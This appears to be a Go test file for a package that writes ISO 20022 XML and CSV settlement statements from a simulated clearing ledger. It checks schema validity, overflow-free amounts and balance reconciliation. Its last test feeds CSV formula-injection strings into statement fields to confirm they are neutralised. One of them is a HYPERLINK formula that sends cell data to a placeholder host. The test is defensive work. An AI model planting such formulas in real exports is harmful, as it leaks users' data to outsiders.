package statement

import (
	"context"
	"encoding/csv"
	"encoding/xml"
	"io/fs"
	"iter"
	"math"
	"math/big"
	"os"
	"os/exec"
	"path/filepath"
	"slices"
	"strings"
	"testing"

	"korvane.example/korvane/client"
	"korvane.example/korvane/internal/sim/cast"
	"korvane.example/korvane/protocol"
)

const bond, other = "XS0000000009", "XS0000000017"

// The longest names that there can be, with all that XML and CSV must escape.
var member, longID = `<&"a, b>` + strings.Repeat("é", 28), strings.Repeat("x", 64)

// history is a member's cycles 4 and 5, at the limits of everything.
type history struct{ closing int64 }

func (history) Name() string { return member }

func (h history) Balances(_ context.Context, ledger protocol.Group, cycle uint64) ([]client.Balance, error) {
	switch {
	case ledger == protocol.TitleNet && cycle == 3:
		return []client.Balance{{Asset: other, Amount: 5}}, nil
	case ledger == protocol.TitleNet:
		return []client.Balance{{Asset: bond, Amount: math.MaxInt64}}, nil
	case cycle == 3:
		return []client.Balance{{Asset: "CASH", Amount: math.MaxInt64}}, nil
	}
	return []client.Balance{{Asset: "CASH", Amount: uint64(h.closing)}}, nil
}

func all[T any](items ...T) iter.Seq2[T, error] {
	return func(yield func(T, error) bool) {
		for _, item := range items {
			if !yield(item, nil) {
				return
			}
		}
	}
}

func (history) Movements(_ context.Context, ledger protocol.Group, _, _ uint64) iter.Seq2[client.Movement, error] {
	if ledger == protocol.TitleNet {
		return all(
			client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: other, Amount: -5},
			client.Movement{Cycle: 5, Kind: "settlement", Asset: bond, Amount: math.MaxInt64})
	}
	return all(
		client.Movement{Cycle: 4, Kind: "transfer", ID: longID, Counterparty: "bob", Asset: "CASH", Amount: -7},
		client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: "CASH", Amount: -(math.MaxInt64 - 7)},
		client.Movement{Cycle: 5, Kind: "deposit", ID: "d\uffff", Asset: "CASH", Amount: math.MaxInt64 - 1},
		client.Movement{Cycle: 5, Kind: "draw", ID: "m", Counterparty: "bob", Asset: "CASH", Amount: 1},
		client.Movement{Cycle: 5, Kind: "settlement", Asset: "CASH", Amount: -(math.MaxInt64 - 1234)})
}

func (history) Outcomes(context.Context, client.Cursor, uint64) iter.Seq2[client.Page, error] {
	buy := func(id string, amount uint64, s client.Status) client.Outcome {
		s.FirstCycle = 4
		return client.Outcome{Identity: protocol.Identity{TradeDate: cast.Today, Buyer: member, Seller: "bob", TradeID: id}, ISIN: bond, Quantity: amount, Cash: amount, Status: s}
	}
	sale := buy("sale", 1234, client.Status{State: client.Settled, Cycle: 5})
	sale.Buyer, sale.Seller = sale.Seller, sale.Buyer
	own, theirs := client.Shortfall{Member: member, Asset: "CASH", Lacked: math.MaxInt64}, client.Shortfall{Member: "bob", Asset: bond, Lacked: 1}
	return all(
		client.Page{Outcomes: []client.Outcome{
			buy(longID, math.MaxInt64, client.Status{State: client.Carried, Cycle: 4, Shortfall: own}),
			buy("T2", 1, client.Status{State: client.Carried, Cycle: 4, Shortfall: theirs}),
			buy(longID[1:], 1, client.Status{State: client.Rejected, Cycle: 4, Reason: protocol.Cancelled}),
		}},
		client.Page{Next: client.Cursor{Cycle: 5}},
		client.Page{Outcomes: []client.Outcome{
			buy(longID, math.MaxInt64, client.Status{State: client.Settled, Cycle: 5}),
			buy("T2", 1, client.Status{State: client.Rejected, Cycle: 5, Reason: protocol.Shortfall, Shortfall: theirs}), sale,
		}},
		client.Page{Next: client.Cursor{Cycle: 6}})
}

func written(t *testing.T) *Statement {
	s := &Statement{Source: history{1234}, Network: cast.New().Net, Period: Period{First: 4, Last: 5}, Dir: t.TempDir()}
	for _, format := range Formats {
		if err := s.Write(t.Context(), format); err != nil {
			t.Fatal(format, err)
		}
	}
	return s
}

func TestEveryMessageIsValid(t *testing.T) {
	if _, err := exec.LookPath("xmllint"); err != nil && os.Getenv("CI") == "" {
		t.Skip("it needs xmllint, which Debian has in libxml2-utils")
	}
	s, counts := written(t), map[string]int{}
	if err := filepath.WalkDir(s.Dir, func(path string, _ fs.DirEntry, err error) error {
		if filepath.Ext(path) != ".xml" {
			return err
		}
		format := path[len(s.Dir)+1:][:len("sese.024")]
		schemas, _ := filepath.Glob(filepath.Join("testdata", "iso20022", format+"*"))
		if out, err := exec.Command("xmllint", "--noout", "--nonet", "--schema", schemas[0], path).CombinedOutput(); err != nil {
			t.Errorf("%v: %s", err, out)
		}
		counts[format]++
		return nil
	}); err != nil {
		t.Fatal(err)
	}
	for format, want := range map[string]int{"sese.024": 4, "sese.025": 2, "secl.010": 1, "semt.002": 1, "camt.053": 1} {
		if counts[format] != want {
			t.Errorf("there are %d of %s, not %d", counts[format], format, want)
		}
	}
}

func parse(t *testing.T, s *Statement, name string, into any) {
	t.Helper()
	data, err := os.ReadFile(filepath.Join(s.Dir, name))
	if err == nil {
		err = xml.Unmarshal(data, into)
	}
	if err != nil {
		t.Fatal(err)
	}
}

type amount struct{ Amt, CdtDbtInd string }

func (a amount) addTo(sum *big.Int) {
	cents, _ := new(big.Int).SetString(strings.Replace(a.Amt, ".", "", 1), 10)
	if a.CdtDbtInd == "DBIT" {
		cents.Neg(cents)
	}
	sum.Add(sum, cents)
}

func TestAmountsOfNineteenDigitsLoseNothing(t *testing.T) {
	s := written(t)
	var cash struct {
		Balances []struct {
			amount
			Type string `xml:"Tp>CdOrPrtry>Cd"`
		} `xml:"BkToCstmrStmt>Stmt>Bal"`
		Entries []amount `xml:"BkToCstmrStmt>Stmt>Ntry"`
	}
	parse(t, s, "camt.053.xml", &cash)
	sums := map[string]*big.Int{"OPBD": {}, "CLBD": {}}
	for _, b := range cash.Balances {
		b.addTo(sums[b.Type])
	}
	if sums["OPBD"].Int64() != math.MaxInt64 {
		t.Errorf("it opens with %v", sums["OPBD"])
	}
	for _, e := range cash.Entries {
		e.addTo(sums["OPBD"])
	}
	if sums["OPBD"].Cmp(sums["CLBD"]) != 0 || sums["CLBD"].Int64() != 1234 {
		t.Errorf("the entries lead to %v, and it closes with %v", sums["OPBD"], sums["CLBD"])
	}

	var report struct {
		Parts []struct {
			Units int64  `xml:"Qty>Unit"`
			Cash  amount `xml:"SttlmAmt"`
		} `xml:"SttlmOblgtnRpt>RptDtls>SttlmOblgtnDtls"`
	}
	parse(t, s, "secl.010/cycle-5.xml", &report)
	units, cents := int64(0), new(big.Int)
	for _, part := range report.Parts {
		units += part.Units
		part.Cash.addTo(cents)
	}
	if units != math.MaxInt64-1234 || cents.Int64() != -units {
		t.Errorf("the net obligation is %d units for %v", units, cents)
	}

	var confirmation struct {
		Own   string `xml:"SctiesSttlmTxConf>TxIdDtls>AcctOwnrTxId"`
		Units int64  `xml:"SctiesSttlmTxConf>QtyAndAcctDtls>SttldQty>Qty>DgtlTknUnit"`
		Exact struct {
			TradeID string `xml:"TradeId"`
			Buyer   string
			Cents   int64
		} `xml:"SctiesSttlmTxConf>SplmtryData>Envlp>Obligation"`
	}
	parse(t, s, "sese.025/cycle-5/"+Reference(&protocol.Identity{TradeDate: cast.Today, Buyer: member, Seller: "bob", TradeID: longID})+".xml", &confirmation)
	if c := confirmation; c.Own != "NONREF" || c.Units != math.MaxInt64 || c.Exact.TradeID != longID || c.Exact.Buyer != member || c.Exact.Cents != math.MaxInt64 {
		t.Errorf("%+v", c)
	}
}

func TestHoldingsShowHowTheyCameAbout(t *testing.T) {
	type holding struct {
		ISIN    string `xml:"FinInstrmId>ISIN"`
		Units   int64  `xml:"AggtBal>Qty>Qty>Qty>Unit"`
		Tokens  int64  `xml:"AggtBal>Qty>Qty>Qty>DgtlTknUnit"`
		Opening int64  `xml:"SplmtryData>Envlp>Holding>Opening"`
		Moved   int64  `xml:"SplmtryData>Envlp>Holding>Moved"`
	}
	var report struct {
		Holdings []holding `xml:"SctiesBalCtdyRpt>BalForAcct"`
	}
	parse(t, written(t), "semt.002.xml", &report)
	if want := []holding{{bond, 0, math.MaxInt64, 0, math.MaxInt64}, {other, 0, 0, 5, -5}}; !slices.Equal(report.Holdings, want) {
		t.Errorf("got %v, want %v", report.Holdings, want)
	}
}

func TestAStatementThatDoesNotAddUpIsRefused(t *testing.T) {
	s := written(t)
	s.Source = history{1235}
	for _, format := range []string{"csv", "camt.053"} {
		if err := s.Write(t.Context(), format); err == nil || !strings.Contains(err.Error(), "does not add up") {
			t.Errorf("%s: got %v", format, err)
		}
	}
}

func TestDaysShareOutTheCycles(t *testing.T) {
	net := cast.New().Net // Its first cycle opens at noon, and each takes five minutes.
	for _, c := range []struct {
		day         protocol.Date
		first, last uint64
		interim     bool
	}{{cast.Today - 1, 1, 0, false}, {cast.Today, 1, 143, false}, {cast.Today + 1, 144, 431, false}, {cast.Today + 2, 432, 500, true}, {cast.Today + 3, 720, 500, true}} {
		if got, ok := Day(net, c.day, 500); got != (Period{c.first, c.last, c.day, c.interim}) || ok != (c.first <= c.last) {
			t.Errorf("%d has %+v", c.day, got)
		}
	}
}

// pestered is a member whose counterparty chooses its name and its ids.
type pestered struct {
	history
	text string
}

func (pestered) Balances(context.Context, protocol.Group, uint64) ([]client.Balance, error) {
	return nil, nil
}

func (p pestered) Movements(context.Context, protocol.Group, uint64, uint64) iter.Seq2[client.Movement, error] {
	return all(
		client.Movement{Cycle: 4, Kind: "transfer", ID: p.text, Counterparty: p.text, Asset: "CASH", Amount: 1},
		client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: "CASH", Amount: -1})
}

func (p pestered) Outcomes(context.Context, client.Cursor, uint64) iter.Seq2[client.Page, error] {
	return all(client.Page{Outcomes: []client.Outcome{{
		Identity: protocol.Identity{Buyer: p.text, Seller: p.text, TradeID: p.text},
		Status:   client.Status{Shortfall: client.Shortfall{Member: p.text}},
	}}})
}

func TestNobodyCanPutAFormulaInAnothersStatement(t *testing.T) {
	for _, text := range []string{`=HYPERLINK("http://x.example/"&E2)`, "+1+1", "-1+1", "@SUM(1)", " =1", "'quoted"} {
		s := &Statement{Source: pestered{text: text}, Network: cast.New().Net, Period: Period{First: 4, Last: 4}, Dir: t.TempDir()}
		if err := s.Write(t.Context(), "csv"); err != nil {
			t.Fatal(err)
		}
		var fields []string
		for _, name := range []string{"accounts.csv", "outcomes.csv"} {
			data, _ := os.ReadFile(filepath.Join(s.Dir, name))
			rows, _ := csv.NewReader(strings.NewReader(string(data))).ReadAll()
			fields = append(fields, slices.Concat(rows...)...)
		}
		if slices.Contains(fields, text) || !slices.Contains(fields, "'"+text) || !slices.Contains(fields, "-1") {
			t.Errorf("with %q, the fields are %q", text, fields)
		}
	}
}
